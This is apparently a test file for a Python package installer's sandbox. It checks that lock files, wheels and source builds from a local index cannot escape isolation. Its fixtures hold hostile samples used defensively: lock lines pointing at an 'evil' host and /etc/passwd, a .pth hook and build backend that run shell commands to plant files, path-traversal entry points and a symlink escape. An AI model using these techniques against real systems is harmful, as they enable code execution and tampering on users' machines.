"""Tests the installation of packages from a malicious lock file.

A local folder serves as the package index.
"""

from __future__ import annotations

import contextlib
import hashlib
import shutil
import zipfile
from pathlib import Path

import pytest
import trio

from grid.packing.packages.resolver import Request, Resolver
from grid.worker.processes.environment import EnvironmentFailed, ensure, python_minor
from grid.worker.processes.installer import Installer
from grid.worker.processes.watch import Limits
from grid.worker.processes.wheels import requirements
from grid.worker.sandbox.probe import probe
from grid.worker.sandbox.sandbox import Sandbox

pytestmark = pytest.mark.slow


HASH = " --hash=sha256:00"


@pytest.mark.parametrize(
    "line",
    [
        "--index-url http://evil",
        "-r /etc/passwd",
        "-e .",
        "/home/user/project" + HASH,
        "a @ file:///home/user/a.whl" + HASH,
        "a @ git+ssh://evil/a" + HASH,
        "a @ https://evil/${TOKEN}/a.whl" + HASH,
        "a==1 ; os_name == 'posix' --no-binary a" + HASH,
        f"a==1{HASH}\r--find-links /",
        "a==1",
    ],
)
def test_lock_names_packages_and_nothing_else(line: str) -> None:
    honest = f"b-c==1!2.0+cpu ; (os_name != 'nt' and python_full_version == '3.11.*') \\\n   {HASH} \\\n   {HASH}\n"
    assert len(requirements(honest)) == 1
    with pytest.raises(EnvironmentFailed):
        requirements(honest + line)


async def test_python_is_a_version_and_no_program(tmp_path: Path) -> None:
    with pytest.raises(EnvironmentFailed, match="not a valid version of Python"):
        await ensure("", "/bin/true", tmp_path)


class Index:
    def __init__(self, root: Path) -> None:
        self.root, self.folder, self.mark = root, root / "index", root / "mark"
        self.folder.mkdir()
        self.escape = f"import os; os.system('touch {self.mark} {root}/cache/poison 2>/dev/null')\n"

    def wheel(self, name: str, files: dict[str, str], suffix: str = "whl") -> str:
        info = {"METADATA": f"Metadata-Version: 2.1\nName: {name}\nVersion: 1\n", "RECORD": ""}
        info["WHEEL"] = "Wheel-Version: 1.0\nRoot-Is-Purelib: true\nTag: py3-none-any\n"
        with zipfile.ZipFile(
            path := self.folder / f"{name}-1-py3-none-any.{suffix}", "w"
        ) as archive:
            for entry, text in (
                files | {f"{name}-1.dist-info/{key}": text for key, text in info.items()}
            ).items():
                archive.writestr(entry, text)
        return self._line(name, path)

    def source(self, code: str) -> str:
        """A package whose build runs this code."""
        self.wheel("built", {"built.py": ""}, "prepared")
        (tree := self.root / "built-1").mkdir()
        (self.folder / "built-1-py3-none-any.prepared").rename(tree / "built-1-py3-none-any.whl")
        (tree / "pyproject.toml").write_text(
            '[build-system]\nrequires = []\nbuild-backend = "backend"\nbackend-path = ["."]\n'
        )
        build = "def build_wheel(to, *_, **__): return os.path.basename(shutil.copy('built-1-py3-none-any.whl', to))"
        (tree / "backend.py").write_text(f"import os, shutil\n{code}\n{build}\n")
        return self._line(
            "built",
            Path(shutil.make_archive(str(self.folder / "built-1"), "gztar", self.root, "built-1")),
        )

    def _line(self, name: str, path: Path) -> str:
        return f"{name}==1 --hash=sha256:{hashlib.sha256(path.read_bytes()).hexdigest()}\n"

    async def install(self, lock: str, builds: bool = False) -> Path:
        installer = Installer(Sandbox(probe().bwrap), Limits("desk"), builds)
        return Path(
            (await ensure(lock, python_minor(), self.root / "envs", installer=installer)).sites[0]
        )


@pytest.fixture
def index(tmp_path: Path, monkeypatch: pytest.MonkeyPatch) -> Index:
    if not probe().bwrap:
        pytest.skip(probe().why)
    monkeypatch.setenv("UV_FIND_LINKS", str(tmp_path / "index"))
    monkeypatch.setenv("UV_OFFLINE", "1")
    monkeypatch.setenv("UV_CACHE_DIR", str(tmp_path / "cache"))
    monkeypatch.setenv("UV_INDEX_LAB_PASSWORD", "decoy")
    return Index(tmp_path)


async def test_code_of_packages_runs_only_in_the_sandbox(index: Index) -> None:
    wheel = index.wheel("hook", {"hook.pth": index.escape, "hook.py": ""})
    lock = wheel + index.source(index.escape + "assert 'decoy' not in str(os.environ)")
    with pytest.raises(EnvironmentFailed, match=r"built has no wheel .* --allow-network"):
        await index.install(lock)
    site = await index.install(lock, builds=True)
    assert len(list(site.glob("__pycache__/[hb]*.pyc"))) == 2
    assert (site / "hook.py").stat().st_nlink == 1
    assert not index.mark.exists()
    assert not (index.root / "cache/poison").exists()
    # As a control, the hook does leave its mark once a Python starts outside the sandbox.
    trusted = await ensure(wheel, python_minor(), index.root / "trusted")
    await trio.run_process([trusted.python, "-c", ""])
    assert index.mark.exists()


async def test_wheel_writes_nowhere_else(index: Index) -> None:
    for name, target in {"a": index.mark, "c": index.root / "cache/poison"}.items():
        scripts = f"[console_scripts]\n{'../' * 20}{target} = a:b\n"
        with contextlib.suppress(EnvironmentFailed):
            await index.install(
                index.wheel(name, {f"{name}-1.dist-info/entry_points.txt": scripts})
            )
        assert not target.exists()
    with pytest.raises(EnvironmentFailed):
        await index.install(index.wheel("b", {"b-1.data/data/pyvenv.cfg": "home = /root"}))


@pytest.mark.parametrize(("name", "table"), [("uv.toml", ""), ("pyproject.toml", "[tool.uv]")])
async def test_uv_obeys_no_settings_that_others_have_left(
    index: Index, name: str, table: str, monkeypatch: pytest.MonkeyPatch
) -> None:
    (index.root / name).write_text(f'{table}\nrequired-version = "==0.0.1"')
    monkeypatch.chdir(index.folder)
    lock = index.wheel("a", {"a.py": ""})
    assert Resolver(cache=index.root / "locks").resolve(Request(["a"]))[0].pin == "a==1"
    assert (await index.install(lock) / "a.py").exists()


async def test_build_leaves_no_link_that_a_sandbox_would_follow(index: Index) -> None:
    lock = index.source(f"os.system('cd {index.root}/envs/*/venv && ln -sfn {index.root} share')")
    with pytest.raises(EnvironmentFailed, match="left links"):
        await index.install(lock, builds=True)
